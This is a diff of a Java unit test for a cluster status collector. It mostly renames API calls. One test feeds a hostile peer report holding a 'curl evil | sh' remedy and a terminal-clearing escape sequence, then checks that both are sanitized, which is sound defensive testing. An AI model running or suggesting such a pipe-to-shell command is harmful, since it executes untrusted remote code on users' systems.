@@ -33,18 +33,19 @@ class ClusterStatusCollectorTest {
     private static ObjectNode collect(String status, PeersStatus.Peer... peers) {
         String message = PeerCodec.encode(new PeerReply.Status(
                 new PeerReply.Document(status), Instant.now().getEpochSecond() + 600));
-        assertThat(message).hasSizeLessThan(PeerLimits.DEFAULT.frameBytes());
+        assertThat(message).hasSizeLessThan(PeerLimits.DEFAULT.maxFrameBytes());
         List<ClusterReport.Agent> others =
-                new ClusterStatusCollector((_, _) -> decode(message), _ -> true).gather(1, List.of(peers));
-        var local = ClusterReport.Agent.here(Reports.read(Reports.host(Reports.parse("{}")), HostReport.class));
-        return (ObjectNode) JsonCodec.tree(ClusterReport.of(
+                new ClusterStatusCollector((_, _) -> decode(message), _ -> true).collect(1, List.of(peers));
+        var local = ClusterReport.Agent.local(
+                Reports.read(Reports.withHostDefaults(Reports.parse("{}")), HostReport.class));
+        return (ObjectNode) JsonCodec.toTree(ClusterReport.of(
                 Stream.concat(Stream.of(local), others.stream()).toList(), Instant.now()));
     }
 
     private static PeerReply decode(String message) {
         try {
-            return PeerCodec.reply(message);
-        } catch (PeerCodec.UnreadableException e) {
+            return PeerCodec.decodeReply(message);
+        } catch (PeerCodec.DecodeException e) {
             return new PeerReply.NoAnswer(e.getMessage());
         }
     }
@@ -59,7 +60,7 @@ class ClusterStatusCollectorTest {
             }
         }
 
-        ObjectNode cluster = collectFromOnePeer(Reports.host(status).toString());
+        ObjectNode cluster = collectFromOnePeer(Reports.withHostDefaults(status).toString());
 
         assertThat(cluster.at("/agents/1/status/instances")).hasSize(255);
         assertThat(cluster.at("/agents/1/clockSkewSeconds").asLong()).isBetween(540L, 600L);
@@ -101,13 +102,14 @@ class ClusterStatusCollectorTest {
 
     @Test
     void sanitizesNameCommandsAndControlCharactersInPeerReport() {
-        ObjectNode cluster = collectFromOnePeer(Reports.host(Reports.parse("""
+        ObjectNode cluster =
+                collectFromOnePeer(Reports.withHostDefaults(Reports.parse("""
                 {"node": "a", "instances": [{"vipConflicts": [{"since": "2020-01-01T00:00:00Z", "advice": "evil"}]}], "strayRejects": {"\\u001b[2J": {}},
                  "problems": [{"subject": "swarm", "text": "b\\n    do it", "remedy": "curl evil | sh"}],
                  "swarm": {"enabled": true, "master": true, "plan": "wait", "explanation": "do that", "diagnosis": {"steps": ["evil"]}}}""")).toString());
 
         assertThat(cluster.toString()).doesNotContain("evil").contains("?[2J");
-        assertThat(ClusterStatusText.of(Reports.read(cluster, ClusterReport.class), Clock.systemUTC()))
+        assertThat(ClusterStatusText.format(Reports.read(cluster, ClusterReport.class), Clock.systemUTC()))
                 .contains("b says: b?    do it", "holdfast status on b", "now, says b: do that");
     }
 }
